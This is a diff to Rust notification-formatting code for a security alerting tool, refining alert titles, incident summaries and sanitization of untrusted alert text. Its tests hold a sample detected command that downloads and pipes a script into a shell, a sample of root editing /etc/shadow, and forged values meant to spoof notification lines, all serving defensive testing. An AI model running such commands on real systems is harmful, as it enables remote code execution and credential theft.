@@ -4,14 +4,16 @@
 use std::cmp::Reverse;
 use std::collections::BTreeSet;
 
-use tiercel_alert::{Alert, OriginKind};
+use tiercel_alert::Alert;
 use tiercel_config::pluralize;
 use tiercel_state::{
     Content, Finding, FindingGroup, FindingSpread, IncidentThread, Notification, RateLimitSummary,
-    UnixMillis,
+    Sender, UnixMillis,
 };
 
 use super::document::{join_names, top_hosts};
+use super::markup::sanitize;
+use super::sentence::{service_name, summarize};
 use super::shorten;
 
 /// Length limits for commands and other values. A phone's lock screen shows about 180 characters.
@@ -30,7 +32,7 @@ const SHOW_DATE_AFTER_MS: u64 = 3_600_000;
 /// Returns a title that describes what happened and where. `alert` is the finding's alert, or the
 /// synthetic alert for a group or rate-limit summary.
 pub(super) fn title(notification: &Notification, alert: &Alert) -> String {
-    let priority = alert.priority.name();
+    let priority = format!("{} priority", alert.priority.name());
     let rule = &alert.rule;
 
     let title = match (&notification.content, &notification.incident) {
@@ -54,7 +56,7 @@ pub(super) fn title(notification: &Notification, alert: &Alert) -> String {
             )
         }
         (Content::Finding(finding), _) => {
-            format!("{priority}: {rule}{}", in_pod_or_on_host(finding))
+            format!("{priority}: {rule}{}", title_location(finding))
         }
         _ => format!("{priority}: {rule}{}", on_host(&alert.hostname)),
     };
@@ -76,16 +78,24 @@ fn describe_incidents(thread: &IncidentThread) -> String {
 pub(super) fn reply_subject(notification: &Notification) -> Option<String> {
     let first = notification.incident.as_ref()?.first_finding.as_ref()?;
     Some(sanitize(&format!(
-        "Re: {}: {}{}",
+        "Re: {} priority: {}{}",
         first.alert.priority.name(),
         first.alert.rule,
-        in_pod_or_on_host(first)
+        title_location(first)
     )))
 }
 
-fn in_pod_or_on_host(finding: &Finding) -> String {
+fn title_location(finding: &Finding) -> String {
     if finding.alert.pod().is_some() {
         format!(" in {}", finding.resource)
+    } else if finding.alert.text("origin.kind") == Some("service")
+        && let Some(unit) = finding.alert.text("origin.name")
+    {
+        format!(
+            " in {}{}",
+            service_name(unit),
+            on_host(&finding.alert.hostname)
+        )
     } else {
         on_host(&finding.alert.hostname)
     }
@@ -112,7 +122,7 @@ pub(super) fn headline(group: &FindingGroup) -> Option<&FindingSpread> {
 /// finding for a group.
 pub(super) fn summary(notification: &Notification) -> String {
     let thread = notification.incident.as_ref();
-    match &notification.content {
+    let details = match &notification.content {
         Content::Finding(finding) => {
             describe_finding(finding, thread) + &describe_affected_locations(thread, ' ')
         }
@@ -123,30 +133,46 @@ pub(super) fn summary(notification: &Notification) -> String {
             ) + &describe_affected_locations(thread, '\n')
         }
         Content::RateLimitSummary(summary) => describe_rate_limit(summary),
+    };
+    match opening_sentence(notification) {
+        Some(sentence) => format!("{sentence}\n{details}"),
+        None => details,
     }
 }
 
-/// Describes who did what and where, followed by the origin and incident, if any.
+/// Describes the thread's incident, based on its alerts in this notification and in the thread's
+/// first message. Tiercel's own alerts already read as sentences.
+fn opening_sentence(notification: &Notification) -> Option<String> {
+    let thread = notification.incident.as_ref()?;
+    let mut findings = match &notification.content {
+        Content::Finding(finding) if finding.sender == Sender::cluster() => return None,
+        Content::Finding(finding) => vec![finding],
+        Content::Group(group) => group
+            .spreads
+            .iter()
+            .filter_map(|spread| spread.example.as_ref())
+            .collect(),
+        Content::RateLimitSummary(_) => return None,
+    };
+    findings.extend(&thread.first_finding);
+    findings.retain(|finding| finding.incident == Some(thread.incident.id));
+
+    let alerts = Vec::from_iter(findings.iter().map(|finding| &*finding.alert));
+    (!alerts.is_empty()).then(|| summarize(&thread.incident.origin, &alerts))
+}
+
+/// Describes who did what and where, followed by the incident's size.
 fn describe_finding(finding: &Finding, thread: Option<&IncidentThread>) -> String {
     let mut sentences = vec![describe_action(&finding.alert), describe_location(finding)];
 
-    if let Some(IncidentThread { incident, .. }) = thread {
-        // For the origin kinds that aren't listed here, the origin would just repeat the location.
-        let kind = incident.origin.kind;
-        if matches!(
-            kind,
-            OriginKind::Login | OriginKind::Job | OriginKind::Overflow
-        ) {
-            let origin = shorten(&sanitize(&incident.origin.describe()), COMMAND_CHARS_MAX);
-            sentences.push(format!("Origin: {origin}."));
-        }
-        if incident.finding_count() > 1 {
-            sentences.push(format!(
-                "Part of an incident with {} findings (highest priority: {}).",
-                incident.finding_count(),
-                incident.priority.name()
-            ));
-        }
+    if let Some(IncidentThread { incident, .. }) = thread
+        && incident.finding_count() > 1
+    {
+        sentences.push(format!(
+            "Part of an incident with {} findings (highest priority: {}).",
+            incident.finding_count(),
+            incident.priority.name()
+        ));
     }
 
     sentences.join(" ")
@@ -168,6 +194,10 @@ fn describe_affected_locations(thread: Option<&IncidentThread>, separator: char)
 fn describe_action(alert: &Alert) -> String {
     if let Some(rules) = combined_rules(alert) {
         return format!("Combines alerts: {rules}.");
+    }
+
+    if let Some(commands) = step_commands(alert) {
+        return format!("Commands: {commands}.");
     }
 
     let actor = alert.actor().map(|actor| short_text(&actor));
@@ -199,6 +229,15 @@ fn combined_rules(alert: &Alert) -> Option<String> {
         .map_while(|step| alert.text(&format!("step{step}.alert.rule")))
         .collect();
     (!rules.is_empty()).then(|| long_text(&rules.join(" + ")))
+}
+
+/// For a correlation of events that has no command of its own, lists the commands in its steps.
+fn step_commands(alert: &Alert) -> Option<String> {
+    let commands: Vec<String> = (1..=LISTED_FINDINGS_MAX)
+        .filter_map(|step| alert.text(&format!("step{step}.proc.cmdline")))
+        .map(code_span)
+        .collect();
+    (alert.command().is_none() && !commands.is_empty()).then(|| commands.join(", then "))
 }
 
 /// Returns a sentence such as "Pod web-7 on node-1, 10:33 UTC."
@@ -255,7 +294,11 @@ fn finding_line(spread: &FindingSpread, is_one_incident: bool) -> String {
         .map(|actor| format!("{}, ", short_text(&actor)))
         .unwrap_or_default();
     let activity = alert
-        .map(|alert| combined_rules(alert).unwrap_or_else(|| code_span(&alert.activity())))
+        .map(|alert| {
+            combined_rules(alert)
+                .or_else(|| step_commands(alert))
+                .unwrap_or_else(|| code_span(&alert.activity()))
+        })
         .map(|activity| format!(": {actor}{activity}"))
         .unwrap_or_default();
 
@@ -328,16 +371,6 @@ fn long_text(text: &str) -> String {
     shorten(&sanitize(text), LONG_TEXT_CHARS_MAX)
 }
 
-/// Replaces control characters, whitespace and backticks in untrusted alert text with harmless
-/// characters.
-///
-/// An attacker could use a line break to spoof a line of the notification, or a backtick to make
-/// part of a command appear outside its code span.
-fn sanitize(text: &str) -> String {
-    text.replace(|c: char| c.is_control() || c.is_whitespace(), " ")
-        .replace('`', "ˋ")
-}
-
 #[cfg(test)]
 mod tests {
     use serde_json::{Value, json};
@@ -392,13 +425,13 @@ mod tests {
         // output. In the forged values, line breaks become spaces and backticks become a harmless
         // lookalike (`ˋ`).
         expect_test::expect![[r#"
-            Critical: Shell started in shop/checkout
+            Critical priority: Shell started in shop/checkout
             www-data ran `sh -c curl -s http://198.51.100.7/x | sh`, started by nginx. Pod checkout-7d9f6c5b8d-x2kqp on node-3, 10:33 UTC.
-            Critical: Shell started on node-3
+            Critical priority: Shell started on node-3
             root (login carol) ran `vi` on /etc/shadow. On node-3, Nov 21 03:12 UTC.
-            Critical: Shell started on node-3
+            Critical priority: Shell started on node-3
             a ˋb ran `xˋ, started by backup. Resolved by ada ˋ`. On node-3, 10:33 UTC.
-            Critical: Shell started on node-3
+            Critical priority: Shell started on node-3
             Exec into pod by kim. On node-3, 10:33 UTC.
         "#]]
         .assert_eq(&cases.map(|(time, fields)| title_and_summary(time, &fields)).concat());
@@ -458,7 +491,11 @@ mod tests {
             Some(format!("Re: {}", title(&examples::finding(), &first.alert)))
         );
         assert!(
-            summary(&reply).starts_with("• Earlier"),
+            summary(&reply)
+                .lines()
+                .nth(1)
+                .unwrap()
+                .starts_with("• Earlier"),
             "{}",
             summary(&reply)
         );
@@ -472,7 +509,9 @@ mod tests {
             1,
         ));
         assert!(
-            text.ends_with(" UTC. Origin: login by carol from 192.0.2.7."),
+            text.starts_with(
+                "User carol, logged in on web-1 from 192.0.2.7, accessed /etc/shadow.\n"
+            ),
             "{text}"
         );
     }
@@ -484,7 +523,7 @@ mod tests {
 
         let title = title(&reply, &super::super::document::as_alert(&reply));
         assert!(
-            title.starts_with("Warning incident in web-1 (+2 similar): "),
+            title.starts_with("Warning priority incident in web-1 (+2 similar): "),
             "{title}"
         );
         assert!(
